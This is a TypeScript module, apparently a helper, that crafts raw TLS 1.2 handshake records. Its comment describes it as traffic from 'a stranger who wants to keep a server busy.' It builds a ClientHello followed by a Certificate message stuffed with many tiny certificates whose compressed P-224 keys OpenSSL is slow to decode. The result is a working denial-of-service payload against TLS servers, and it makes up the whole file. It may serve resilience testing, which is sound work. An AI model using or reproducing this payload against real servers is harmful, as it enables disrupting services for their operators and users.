// The TLS messages of a stranger who wants to keep a server busy.
import { createECDH } from 'node:crypto';
import { Duplex } from 'node:stream';
import { connect } from 'node:tls';

const MAX_RECORD_BYTES = 16384;

function withLength(lengthBytes: number, data: Buffer): Buffer {
  const length = Buffer.alloc(lengthBytes);
  length.writeUIntBE(data.length, 0, lengthBytes);
  return Buffer.concat([length, data]);
}

function encodeDer(tag: number, ...parts: readonly Buffer[]): Buffer {
  return Buffer.concat([Buffer.of(tag), withLength(1, Buffer.concat(parts))]);
}

/** Returns the records for one handshake message of TLS 1.2. */
export function encodeHandshakeMessage(type: number, body: Buffer): Buffer {
  const message = Buffer.concat([Buffer.of(type), withLength(3, body)]);
  const records = [];
  for (let at = 0; at < message.length; at += MAX_RECORD_BYTES)
    records.push(Buffer.of(22, 3, 3), withLength(2, message.subarray(at, at + MAX_RECORD_BYTES)));
  return Buffer.concat(records);
}

/**
 * Returns a ClientHello of TLS 1.2, followed by at most `bytes` of tiny certificates. Each has a
 * compressed point of the curve P-224 as its key, which OpenSSL needs long to decode.
 */
export async function createSlowHandshake(bytes: number): Promise<Buffer> {
  const hello = await new Promise<Buffer>((resolve) => {
    const socket = new Duplex({ read: () => undefined, write: resolve });
    connect({ socket, maxVersion: 'TLSv1.2' });
  });
  const sequence = (...parts: Buffer[]): Buffer => encodeDer(0x30, ...parts);
  const oid = (hex: string): Buffer => encodeDer(6, Buffer.from(hex, 'hex'));
  const ecdh = createECDH('secp224r1');
  ecdh.generateKeys();
  const point = encodeDer(3, Buffer.of(0), ecdh.getPublicKey(null, 'compressed'));
  const key = sequence(sequence(oid('2a8648ce3d0201'), oid('2b81040021')), point);
  const algorithm = sequence(oid('2b6570'));
  const day = encodeDer(0x17, Buffer.from('260101000000Z'));
  const serial = encodeDer(2, Buffer.of(1));
  const signed = sequence(serial, algorithm, sequence(), sequence(day, day), sequence(), key);
  const entry = withLength(3, sequence(signed, algorithm, encodeDer(3, Buffer.of(0))));
  const chain = Buffer.alloc(bytes - (bytes % entry.length), entry);
  return Buffer.concat([hello, encodeHandshakeMessage(11, withLength(3, chain))]);
}
